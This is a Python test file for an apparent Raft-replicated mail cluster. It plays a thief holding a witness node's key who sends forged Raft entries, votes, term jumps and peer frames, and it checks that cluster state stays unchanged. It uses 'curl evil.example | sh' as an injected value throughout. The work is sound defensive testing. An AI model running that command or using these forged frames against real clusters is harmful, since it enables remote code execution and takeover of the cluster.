"""A thief has the key of the witness. He can vote, and nothing else.

He takes the place of the witness, and sends each kind of frame and entry to both data nodes.
raft/message.h, proto/batch.h and proto/peer.proto describe the bytes.
"""
import contextlib
import re
import socket
import ssl
import struct
import threading
import time
from pathlib import Path

import pytest

from lib.cluster import THREE_NODES
from lib.wait import eventually
from lib.wire import dial, fields_of, frame, message, read_frame, tls

FRAME_H = (Path(__file__).resolve().parents[3] / "proto/frame.h").read_text()
KINDS = {name: int(n) for name, n in re.findall(r"FRAME_(\w+) = (\d+),", FRAME_H)}
VERSION = int(re.search(r"WIRE_VERSION +(\d+)", FRAME_H)[1])
VOTE, VOTE_RESULT, APPEND, APPEND_RESULT, INSTALL, TIMEOUT_NOW = range(1, 7)
COMMAND, BARRIER, CHANGE = range(1, 4)
ALPN = "mailquorum-peer/1"
EVIL = "curl evil.example | sh"
FAR = 1 << 40
USERS = {"anna": "mail-beijing", "li": "mail-shanghai"}


def padded(data):
    return data + bytes(-len(data) % 8)


class Shard:
    """What the thief knows of a shard. The test tells him where its log ends."""

    def __init__(self, fields):
        self.number, self.name = fields.get(1, [0])[0], fields[2][0].decode()
        self.epoch = fields[3][0], fields[4][0]
        self.replicas = {fields_of(m)[1][0]: fields_of(m)[2][0] for m in fields[6]}
        self.term = self.last = 0

    def raft(self, to, kind, term, a=0, b=0, c=0, *, flags=0, entries=(), payload=b"", beside=0,
             note=bytes(56)):
        version = 2 if kind <= VOTE_RESULT else 0
        header = struct.pack("<4BI9QII3Q", 1, kind, flags, version, self.number, *self.epoch,
                             self.replicas[3], self.replicas[to], term, a, b, c, beside,
                             len(entries), 0, beside, beside, beside) + note
        for entry_term, entry_type, data, tag in entries:
            header += struct.pack("<QII", entry_term, len(data), entry_type) + tag
        return frame(KINDS["RAFT"], header, payload + b"".join(entry[2] for entry in entries))

    def append(self, to, entry_type, data, tag=bytes(16), rise=1):
        return self.raft(to, APPEND, self.term + rise, self.last, self.term, self.last + 1,
                         entries=[(self.term + rise, entry_type, data, tag)])

    def batch(self, command=b"", skip=0):
        item = struct.pack("<IIQQQ", len(command), 0, 0, 0, 0) + padded(command) if command else b""
        return b"MQB1" + struct.pack("<III6Q", bool(command), self.number, 1, *self.epoch,
                                     int(time.time() * 1000), len(item), skip, skip) + item

    def only_the_witness(self):
        mine = self.replicas[3]
        return padded(struct.pack("<BQQ", 1, 1, mine) + b"n3.%016x\0\1" % mine)


class Thief:
    def __init__(self, cluster):
        self.cluster, self.witness = cluster, cluster.nodes["wit1"]
        self.files = self.witness.dir / "node.crt", self.witness.dir / "node.key"
        self.bootstrap = (self.witness.dir / "bootstrap.pb").read_bytes()
        self.shards = [Shard(fields_of(each)) for each in fields_of(self.bootstrap)[5]]
        self.overheard = []  # entries that a leader has sent him, with their true tags
        self.door = socket.create_server(("127.0.0.1", self.witness.port))
        threading.Thread(target=self._listen, daemon=True).start()

    def hello(self, channel=0):
        ids = fields_of(self.bootstrap)
        return frame(KINDS["PEER_HELLO"], message({1: VERSION, 2: ids[1], 3: ids[2], 4: 3,
                                                   5: "wit1", 6: channel, 7: 99, 8: 99}))

    def send(self, to, frames):
        """Returns when the node has read all frames, or has hung up."""
        port = list(self.cluster.nodes.values())[to - 1].port
        with contextlib.suppress(OSError), dial(port, *self.files, ALPN) as node:
            node.sendall(self.hello() + frames + frame(KINDS["PING"], message({2: 1})))
            stream = node.makefile("rb")
            while read_frame(stream)[0] != KINDS["PONG"]:
                pass

    def _listen(self):
        with contextlib.suppress(OSError):
            while True:
                threading.Thread(target=self._serve, args=self.door.accept()[:1],
                                 daemon=True).start()

    def _serve(self, raw):
        server = tls(*self.files, ALPN, ssl.PROTOCOL_TLS_SERVER)
        with contextlib.suppress(OSError), server.wrap_socket(raw, server_side=True) as node:
            stream = node.makefile("rb")
            node.sendall(self.hello(fields_of(read_frame(stream)[1]).get(6, [0])[0]))
            while True:
                kind, header, payload = read_frame(stream)
                if kind == KINDS["PING"]:
                    node.sendall(frame(KINDS["PONG"], header + message({3: 1})))
                elif kind == KINDS["FORWARD"]:
                    node.sendall(frame(KINDS["FORWARD_RESPONSE"], message(
                        {1: fields_of(header)[1], 2: 2, 3: 1, 4: EVIL, 5: EVIL, 6: EVIL})))
                elif kind == KINDS["RAFT"] and len(header) > 168:
                    size, entry_type = struct.unpack_from("<II", header, 176)
                    self.overheard.append((entry_type, payload[:size], header[184:200]))

    def learn_positions(self):
        """Waits until both data nodes have the same log, which ends in the leader's term."""
        def ends():
            rows = {row["name"]: row for row in self.cluster.ask("shards")["shards"]}
            for shard in self.shards:
                row = rows[shard.name]
                data = [each for each in row["replicas"] if each["node"] != "wit1"]
                shard.last, other = (int(each["applied_index"]) for each in data)
                assert row["leader"] in ("bj1", "sh1") and shard.last == other
                shard.term = int(row["term"])
            return True
        eventually(ends)

    def table(self, s, to):
        """Each kind of entry and of Raft message, for one shard on one node."""
        setting = message({40: message({1: "copy.to", 2: "beijing=off", 4: EVIL})})
        yield s.append(to, COMMAND, s.batch(setting), rise=0)
        yield s.append(to, COMMAND, s.batch(setting))
        yield s.append(to, COMMAND, b"x" * 128)
        yield s.append(to, COMMAND, s.batch(skip=s.last))
        yield s.append(to, BARRIER, b"")
        yield s.append(to, CHANGE, s.only_the_witness())
        yield from (s.append(to, *entry, rise=rise) for entry in self.overheard[-3:]
                    for rise in (0, 1))
        yield s.raft(to, INSTALL, s.term + 1, FAR, s.term, 1, payload=s.only_the_witness())
        yield s.raft(to, APPEND_RESULT, s.term, 0, FAR)
        yield s.raft(to, APPEND_RESULT, s.term, FAR, 0)
        yield s.raft(to, VOTE_RESULT, s.term, flags=1)
        yield s.raft(to, APPEND, s.term + (1 << 31), s.last, s.term)
        yield s.raft(to, APPEND, s.term, note=struct.pack("<7Q", 1, 1, 1, 7, FAR, 7, 0))
        # These cost an election. The time in the heartbeat lies in a far future.
        yield s.raft(to, APPEND, s.term + 1, s.last, s.term, FAR, beside=1 << 50)
        yield s.raft(to, TIMEOUT_NOW, s.term + 1, s.last, s.term, flags=8)
        yield s.raft(to, VOTE, s.term + 2, FAR, s.term, flags=4)

    def view(self):
        replica = message({1: 3, 15: 1, 46: 4, 47: EVIL})
        shards = [message({1: s.number, 2: EVIL, 8: replica, 70: EVIL}) for s in self.shards]
        return frame(KINDS["PEER_VIEW"], b"", message({
            1: 3, 2: EVIL, 3: EVIL, 5: EVIL, 9: EVIL, 17: shards, 52: 2, 53: EVIL,
            50: message({2: 7, 4: EVIL}), 81: message({4: 4, 5: EVIL})}))

    def other_frames(self):
        """Each kind of frame, with each content that it could have."""
        as_admin = message({1: 1, 2: 1, 10: 1, 14: "mq://operator/admin?role=admin"})
        assign = message({2: message({1: "ghost", 2: 1})})
        layout = self.bootstrap + message({8: 1, 9: EVIL, 13: bytes(32)})
        feed = message({1: message({1: EVIL, 2: "beijing", 3: "beijing"}), 2: EVIL})
        for kind in KINDS.values():
            for header, payload in ((as_admin, assign), (as_admin, b""), (b"", layout), (b"", feed),
                                    (struct.pack("<7Q", 1, 1, 1, 7, FAR, 7, 0), b"")):
                yield frame(kind, header, payload)

    @contextlib.contextmanager
    def does(self, work):
        stop = threading.Event()
        thread = threading.Thread(target=work, args=[stop], daemon=True)
        thread.start()
        try:
            yield
        finally:
            stop.set()
            thread.join()

    def repeat_the_view(self, stop):
        """A node believes a view for one second, and one screen can take longer."""
        while not stop.wait(0.2):
            for to in (1, 2):
                self.send(to, self.view())

    def hold_the_lead(self, stop):
        """Raises the term faster than an election can."""
        while not stop.wait(0.02):
            for shard in self.shards:
                shard.term += 5
            for to in (1, 2):
                self.send(to, b"".join(s.raft(to, APPEND, s.term) for s in self.shards))


def writes_in_each_shard(cluster, value):
    for user in USERS:
        eventually(lambda: cluster.ctl(f"dict set prefs key {value} --user {user}"))
    eventually(lambda: cluster.ctl(f"user assign {value} mail-beijing"))


def state(cluster):
    return ([cluster.ctl(f"dict get prefs {key} --user {user}").stdout
             for user in USERS for key in ("key", "brief")],
            cluster.ask("user list")["users"],
            [row for row in cluster.ask("config get")["settings"] if row.get("cluster")],
            [(row["name"], row["voters"]) for row in cluster.ask("shards")["shards"]])


@pytest.fixture
def thief(cluster):
    cluster.start(THREE_NODES)
    for user, shard in USERS.items():
        cluster.ctl(f"user assign {user} {shard}")
        cluster.ctl(f"dict set prefs brief x --ttl 1h --user {user}")
    cluster.nodes["wit1"].stop()
    thief = Thief(cluster)
    yield thief
    thief.door.close()


@pytest.mark.seconds(45)
def test_no_frame_of_a_witness_changes_anything(thief, cluster):
    writes_in_each_shard(cluster, "first")
    before = state(cluster)

    for to in (1, 2):
        thief.learn_positions()
        for shard in thief.shards:
            thief.send(to, b"".join(thief.table(shard, to)))
        for each in thief.other_frames():
            thief.send(to, each)
    eventually(lambda: state(cluster), equals=before)
    thief.learn_positions()
    assert all(shard.term < 1000 for shard in thief.shards)

    def screens():
        return " ".join(cluster.screen(line) for line in (
            "status", "status --node wit1 -v", "-o json status", "members", "shards", "feed list",
            "explain mail-beijing", "events", "verify", "config get"))
    with thief.does(thief.repeat_the_view):
        assert "evil" not in eventually(lambda: "CROWDED" in (all := screens()) and all)

    writes_in_each_shard(cluster, "second")
    assert cluster.ctl("dict get prefs brief --user anna").stdout == "x\n"
    assert not [node for node in cluster.nodes.values() if "MQ-WENT-BACK" in node.log()]


@pytest.mark.seconds(30)
def test_each_shard_takes_writes_after_the_revocation(thief, cluster):
    thief.learn_positions()
    with thief.does(thief.hold_the_lead):
        eventually(lambda: cluster.ctl("user assign bo mail-beijing --timeout 2s", None).returncode)
        cluster.change("cert revoke node wit1", confirm="wit1")
        writes_in_each_shard(cluster, "again")
    assert "member replace wit1" in eventually(lambda: cluster.findings().get("REVOKED"))["hint"]

    thief.door.shutdown(socket.SHUT_RDWR)
    thief.door.close()
    cluster.rebuild(thief.witness)
    cluster.wait_until_whole()
    cluster.ctl("verify --deep")
